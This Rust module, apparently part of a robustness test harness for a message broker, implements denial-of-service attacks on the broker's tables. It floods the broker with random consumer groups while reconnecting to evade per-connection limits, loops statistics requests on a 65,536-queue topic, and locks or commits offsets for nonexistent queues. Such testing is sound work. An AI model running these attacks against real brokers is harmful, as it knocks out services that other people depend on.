//! Attacks on a broker's tables: they add entries without end, or ask for a long table.

use super::{QUEUES, TOPIC, Target, connect, create_topic, frames};
use admin::mqbench::quick_start::BROKER_SET;
use bytes::BytesMut;
use proto::body::{ConsumerData, HeartbeatData, LockBatchRequestBody, MessageQueue};
use proto::code::{request, response};
use proto::remoting::Frame;
use std::io;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::TcpStream;

const WIDE_TOPIC: &str = "attacked-wide";
/// The most queues that a topic may have.
const WIDE_QUEUES: usize = 65_536;
/// The group of the locks and offsets. It exists, so that a broker has to look at each queue.
const GROUP: &str = "attack-tables";
/// Groups, locks or offsets in one write. An address may create so many groups in a second.
const BATCH: usize = 500;

pub(super) async fn create_wide_topic(target: &Target) -> io::Result<()> {
    let mut stream = connect(&target.broker).await?;
    call(&mut stream, create_topic(WIDE_TOPIC, WIDE_QUEUES)).await
}

pub(super) async fn create_group(target: &Target) -> io::Result<()> {
    let mut stream = connect(&target.broker).await?;
    call(&mut stream, heartbeat(vec![GROUP.to_owned()])).await
}

/// Names new groups of 100 letters in one heartbeat. It then hangs up, to get around limits per connection.
pub(super) async fn invent_groups(target: &Target) -> io::Result<()> {
    let groups: Vec<String> = (0..BATCH).map(|_| format!("attack-{:093}", rand::random::<u64>())).collect();
    let mut stream = connect(&target.broker).await?;
    call(&mut stream, heartbeat(groups)).await
}

pub(super) async fn ask_for_statistics(target: &Target) -> io::Result<()> {
    let mut stream = connect(&target.broker).await?;
    loop {
        call(&mut stream, Frame::request(request::GET_TOPIC_STATS_INFO).with_ext("topic", WIDE_TOPIC)).await?;
    }
}

/// Locks queues that do not exist. Each request names other ones, so that a table without a limit would grow.
pub(super) async fn invent_locks(target: &Target) -> io::Result<()> {
    let mut stream = connect(&target.broker).await?;
    for first in (QUEUES as i32..i32::MAX).step_by(BATCH) {
        call(&mut stream, locks(first)).await?;
    }
    Ok(())
}

/// Commits offsets of queues that do not exist, each once.
pub(super) async fn invent_offsets(target: &Target) -> io::Result<()> {
    let mut stream = connect(&target.broker).await?;
    for first in (QUEUES as i32..i32::MAX).step_by(BATCH) {
        let many = frames((first..i32::MAX).take(BATCH).map(offset));
        stream.write_all(&many).await?;
    }
    Ok(())
}

/// Sends a request and reads its answer. Fails if the broker refuses it.
async fn call(stream: &mut TcpStream, command: Frame) -> io::Result<()> {
    stream.write_all(&frames([command])).await?;
    let mut input = BytesMut::new();
    loop {
        let frame = Frame::decode(&mut input).map_err(io::Error::other)?;
        match frame {
            // A broker tells a new consumer to rebalance.
            Some(it) if !it.is_response() => {}
            Some(it) if it.code == response::SUCCESS => return Ok(()),
            Some(it) => {
                let (code, remark) = (it.code, it.remark.unwrap_or_default());
                return Err(io::Error::other(format!("the broker answers with code {code}: {remark}")));
            }
            None => {
                input.reserve(64 * 1024);
                if stream.read_buf(&mut input).await? == 0 {
                    return Err(io::ErrorKind::UnexpectedEof.into());
                }
            }
        }
    }
}

fn heartbeat(groups: Vec<String>) -> Frame {
    let consumer = |group_name: String| ConsumerData {
        group_name,
        consume_from_where: "CONSUME_FROM_LAST_OFFSET".to_owned(),
        consume_type: "CONSUME_PASSIVELY".to_owned(),
        message_model: "CLUSTERING".to_owned(),
        ..ConsumerData::default()
    };
    let body = HeartbeatData {
        client_id: "attack".to_owned(),
        consumer_data_set: groups.into_iter().map(consumer).collect(),
        ..HeartbeatData::default()
    };
    Frame::request(request::HEART_BEAT).with_body(proto::json::to_vec(&body))
}

fn locks(first: i32) -> Frame {
    let queue = |queue_id: i32| MessageQueue { broker_name: BROKER_SET.to_owned(), queue_id, topic: TOPIC.to_owned() };
    let body = LockBatchRequestBody {
        client_id: "attack".to_owned(),
        consumer_group: GROUP.to_owned(),
        mq_set: (first..i32::MAX).take(BATCH).map(queue).collect(),
        only_this_broker: false,
    };
    Frame::request(request::LOCK_BATCH_MQ).with_body(proto::json::to_vec(&body))
}

fn offset(queue: i32) -> Frame {
    Frame::request(request::UPDATE_CONSUMER_OFFSET)
        .with_ext("consumerGroup", GROUP)
        .with_ext("topic", TOPIC)
        .with_ext("queueId", queue)
        .with_ext("commitOffset", 1)
        .one_way()
}
